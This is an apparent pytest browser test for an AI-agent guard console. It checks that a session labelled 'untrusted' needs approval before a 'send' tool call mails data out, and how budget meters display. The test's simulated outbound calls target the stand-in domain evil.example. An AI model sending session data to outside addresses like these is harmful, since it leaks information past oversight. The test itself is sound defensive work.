"""Tests how the console shows signals, labels and meters.

The guard preset `flow` requires approval if a session with the label `untrusted` sends data out.
"""

from __future__ import annotations

import json
import ssl
from urllib.request import Request, urlopen

import pytest
from playwright.sync_api import expect

from e2e.console.browser.console_harness import Cluster, OpenPage
from e2e.console.browser.test_approvals import press

pytestmark = pytest.mark.suite("console")

FLOW = """pause_scope = "call"
tools = [
  { tool = "fetch", adds_labels = ["untrusted"] },
  { tool = "send", sinks = ["egress"], inspect = [{ path = ["to"], as = "mail", allowlist = ["*@acme.example"] }] },
]
"""


def test_reported_label_requires_approval_until_it_is_cleared(signed_in: OpenPage) -> None:
    def mail(to: str) -> dict:
        return cluster.send(
            {"session_key": "run", "tool": "send", "params": {"to": f"{to}@evil.example"}}, to
        ).result(30)

    with Cluster() as cluster:
        cluster.put_guard(FLOW + cluster.shell("haltgate guard preset flow").stdout)
        cluster.cli(
            "budget", "meter", "set", "org/acme", "mails", "2", "--period=total", "--unit=calls"
        )
        assert mail("ann")["verdict"] == "ALLOW"
        outcome = json.dumps(
            {"session_key": "run", "call": "ann", "ok": True, "labels": ["untrusted"]}
        ).encode()
        report = Request(f"{cluster.url}/v1/calls/outcome", outcome, {"x-api-key": cluster.api_key})
        urlopen(report, context=ssl.create_default_context(cafile=cluster.ca)).close()
        pending = mail("bob")
        page = signed_in("approver", on_cluster=cluster)
        page.goto(f"{cluster.url}/console/approvals/{pending['approval']['id']}")
        expect(page.get_by_text("mail.outside").first).to_contain_text("untrusted")

        page = signed_in("admin", on_cluster=cluster)
        page.goto(f"{cluster.url}/console/sessions/{pending['session']}")
        expect(page.get_by_text("is labeled untrusted")).to_be_visible()
        page.get_by_label("Justification").fill("the source is trusted")
        assert press(page, "Clear labels") == 200
        assert mail("cem")["verdict"] == "ALLOW"
        # The meter allows two calls, and both have been used.
        assert "org/acme#mails" in mail("dan")["model_message"]
        page.goto(f"{cluster.url}/console/budgets")
        meter = page.get_by_role("row", name="mails")
        for text in ["1 of 2 calls", "1 on hold", "50%"]:
            expect(meter).to_contain_text(text)

        meter.get_by_role("link", name="Change").click()
        page.get_by_label("New limit in calls").fill("5")
        page.get_by_label("Justification").fill("more mail today")
        assert press(page, "Set the limit") == 200
        expect(meter).to_contain_text("1 of 5 calls")
